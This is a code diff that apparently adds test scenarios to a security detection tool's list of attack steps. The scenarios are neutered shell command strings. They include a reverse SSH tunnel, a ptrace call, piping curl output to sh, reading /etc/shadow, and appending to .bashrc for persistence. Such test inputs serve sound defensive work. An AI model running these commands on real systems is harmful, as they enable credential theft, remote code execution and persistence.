@@ -245,4 +245,19 @@ socket.create_connection(('10.9.0.1', 22))\"""#,
         "Network tunnel opened",
         "named true ssh -fNR 2222:localhost:22 example.invalid",
     ),
+    step(
+        "weak-signals",
+        "Multiple suspicious actions",
+        "unshare -U true; named true nmap; python3 -c 'import ctypes; ctypes.CDLL(None).ptrace(0, 0, 0, 0)'",
+    ),
+    step(
+        "two-stages",
+        "Multi-stage attack",
+        "fetch /usr/bin/true stage; ./stage; cat /etc/shadow > /dev/null",
+    ),
+    step(
+        "three-stages",
+        "Foothold with theft and persistence",
+        "curl -s file:///dev/null | sh; cat /etc/shadow > /dev/null; echo x | tee $T/.bashrc",
+    ),
 ];
